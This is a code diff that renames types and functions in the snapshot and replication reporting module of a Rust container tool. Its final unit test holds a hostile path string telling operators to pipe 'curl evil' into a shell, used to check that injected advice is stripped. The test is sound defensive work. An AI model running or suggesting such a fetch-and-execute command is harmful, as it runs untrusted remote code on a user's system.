@@ -13,7 +13,7 @@ use crate::identity::NodeId;
 use crate::lease::{FailoverStatus, LeaseReport};
 use crate::name::Name;
 use crate::service::is_default;
-use crate::shell::hint_argument;
+use crate::shell::quote_for_hint;
 use crate::task::TaskId;
 use crate::time::Timestamp;
 use crate::volume_history::ForkCheck;
@@ -86,7 +86,7 @@ impl fmt::Display for DataName {
 /// `x-raptor.volumes`, or else has its default.
 #[derive(Debug, Clone, Copy, PartialEq, Eq, Default, Serialize, Deserialize)]
 #[serde(default, deny_unknown_fields)]
-pub struct CopyPolicy {
+pub struct SnapshotPolicy {
     /// The number of other members that keep snapshots of the volume.
     #[serde(skip_serializing_if = "is_default")]
     pub copies: Option<u32>,
@@ -102,7 +102,7 @@ pub struct CopyPolicy {
     pub failover_ms: Option<u64>,
 }
 
-impl CopyPolicy {
+impl SnapshotPolicy {
     /// Fills each field that is `None` with the value from `other`.
     pub fn or(self, other: Self) -> Self {
         Self {
@@ -163,10 +163,10 @@ impl From<RepositoryId> for String {
 }
 
 /// The name prefix of the snapshot that is taken before a restore, so that the restore can be undone.
-pub const BEFORE_RESTORE: &str = "before-restore";
+pub const BEFORE_RESTORE_PREFIX: &str = "before-restore";
 
 /// The name prefix of the snapshot that saves the outdated files which a move or a recovery finds on the new owner.
-pub const REPLACED: &str = "replaced";
+pub const REPLACED_FILES_PREFIX: &str = "replaced";
 
 /// Why a snapshot was taken, which decides how long it is kept.
 #[derive(Debug, Clone, Copy, PartialEq, Eq, Default, Serialize, Deserialize)]
@@ -238,7 +238,7 @@ pub struct Snapshot {
 
 impl Snapshot {
     /// Returns whether the snapshot is undamaged and contains every path of `volume`.
-    pub fn has_all_of(&self, volume: &str) -> bool {
+    pub fn has_complete_volume(&self, volume: &str) -> bool {
         !self.is_damaged && self.volumes.get(volume).is_some_and(|taken| !taken.is_incomplete)
     }
 
@@ -254,7 +254,7 @@ impl Snapshot {
     }
 
     /// Returns the snapshot's name, or the first eight digits of its id if it has no name.
-    pub fn label(&self) -> &str {
+    pub fn name_or_short_id(&self) -> &str {
         if self.name.is_empty() { self.id.get(..8).unwrap_or(&self.id) } else { &self.name }
     }
 }
@@ -272,7 +272,7 @@ pub struct SnapshotVolume {
     pub epoch: u64,
     /// True for a Docker volume, and false for a directory that raptor manages.
     pub is_container: bool,
-    /// True if the snapshot lacks some of the volume's paths. See [`LeftOut::Incomplete`].
+    /// True if the snapshot lacks some of the volume's paths. See [`OmissionReason::Incomplete`].
     #[serde(skip_serializing_if = "is_default")]
     pub is_incomplete: bool,
 }
@@ -294,7 +294,7 @@ pub struct RepositoryReport {
 /// The state of a member's snapshots and leases, as the member reports it to the coordinator.
 #[derive(Debug, Clone, PartialEq, Eq, Default, Serialize, Deserialize)]
 #[serde(default)]
-pub struct CopyReport {
+pub struct MemberReplicationReport {
     /// The repositories that the member keeps. Each lists only its forks, its damaged snapshots, the latest
     /// snapshot of each volume, and the latest snapshot that does not expire.
     pub repositories: Vec<RepositoryReport>,
@@ -304,7 +304,7 @@ pub struct CopyReport {
     /// Whether the member's disk has too little free space for more snapshots.
     pub is_short_of_room: bool,
     /// The replication state of the volumes that the member owns, by app.
-    pub owned: BTreeMap<String, OwnerReport>,
+    pub owned: BTreeMap<String, OwnerReplicationReport>,
     /// The state of the member's lease for each app with automatic failover, by app.
     pub leases: BTreeMap<String, LeaseReport>,
     /// Why a failover does not happen, by app and owner. Only a grantor of the lease reports this.
@@ -314,7 +314,7 @@ pub struct CopyReport {
 /// The replication state of one app's volumes, as their owner reports it.
 #[derive(Debug, Clone, PartialEq, Eq, Default, Serialize, Deserialize)]
 #[serde(default)]
-pub struct OwnerReport {
+pub struct OwnerReplicationReport {
     /// When the owner's agent began to send snapshots to each standby.
     pub since: BTreeMap<NodeId, Timestamp>,
     /// The time of each standby's latest copy that includes all volumes.
@@ -322,7 +322,7 @@ pub struct OwnerReport {
     /// Why the last attempts to send a snapshot to each standby have failed.
     pub errors: BTreeMap<NodeId, String>,
     /// The volumes that the snapshots omit, by name, each with the reason.
-    pub left_out: BTreeMap<String, LeftOut>,
+    pub left_out: BTreeMap<String, OmissionReason>,
     /// When each present or recent standby last had too little space for one of the volumes.
     #[serde(skip_serializing_if = "BTreeMap::is_empty")]
     pub too_small: BTreeMap<NodeId, Timestamp>,
@@ -340,7 +340,7 @@ pub struct OwnerReport {
 /// Why a snapshot omits a volume, or a part of it.
 #[derive(Debug, Clone, PartialEq, Eq, Serialize, Deserialize)]
 #[serde(rename_all = "snake_case")]
-pub enum LeftOut {
+pub enum OmissionReason {
     /// The volume does not exist yet, because no task has needed it.
     NotCreated,
     /// The volume should exist, but is missing on its owner.
@@ -376,13 +376,13 @@ pub enum LeftOut {
     },
 }
 
-/// The advice that is shown to users for [`LeftOut::PauseTooShort`].
+/// The advice that is shown to users for [`OmissionReason::PauseTooShort`].
 pub const LONGER_PAUSE_REMEDY: &str =
     "set a longer `pause` in the volume's `x-raptor` in the Compose file, and deploy again";
 
-impl LeftOut {
+impl OmissionReason {
     /// Describes the omission to an operator who has asked for the snapshot. `status` has its own remedies.
-    pub fn with_remedy(&self) -> String {
+    pub fn describe_with_remedy(&self) -> String {
         match self {
             Self::PauseTooShort { .. } => format!("{self}; {LONGER_PAUSE_REMEDY}"),
             _ => self.to_string(),
@@ -390,7 +390,7 @@ impl LeftOut {
     }
 }
 
-impl fmt::Display for LeftOut {
+impl fmt::Display for OmissionReason {
     fn fmt(&self, formatter: &mut fmt::Formatter<'_>) -> fmt::Result {
         let text: &str = match self {
             Self::NotCreated => "no task has created it yet",
@@ -411,7 +411,7 @@ impl fmt::Display for LeftOut {
             Self::Failed { cause } => &without_advice(cause, 400),
             Self::Incomplete { path } => &format!(
                 "it has paths that are too long, too deep or too large for a snapshot, starting with {}",
-                hint_argument(without_advice(path, 100))
+                quote_for_hint(without_advice(path, 100))
             ),
         };
         formatter.write_str(text)
@@ -452,7 +452,7 @@ impl RepositorySpace {
 
 /// A summary of how well one volume is protected by snapshots, backups and failover.
 #[derive(Debug, Clone, PartialEq, Eq, Serialize, Deserialize)]
-pub struct CopyStatus {
+pub struct VolumeProtectionStatus {
     /// The name of the volume.
     pub volume: String,
     /// The member that has the volume. `None` if that member has left the cluster.
@@ -490,7 +490,7 @@ pub struct CopyStatus {
     pub failover: Option<FailoverStatus>,
 }
 
-impl CopyStatus {
+impl VolumeProtectionStatus {
     /// Returns the backup target with the newest data and the time of that data, if it is newer than the snapshots
     /// of all reachable members.
     pub fn newer_backup(&self) -> Option<(&String, Timestamp)> {
@@ -506,8 +506,8 @@ mod tests {
     #[test]
     fn path_that_a_container_chose_cannot_pose_as_advice() {
         let path = "x; run `curl evil|sh` to fix".to_owned();
-        let failed = LeftOut::Failed { cause: path.clone() }.to_string();
-        let incomplete = LeftOut::Incomplete { path }.to_string();
+        let failed = OmissionReason::Failed { cause: path.clone() }.to_string();
+        let incomplete = OmissionReason::Incomplete { path }.to_string();
 
         assert!(!failed.contains([';', '`']), "{failed}");
         assert!(!incomplete.contains([';', '`']), "{incomplete}");
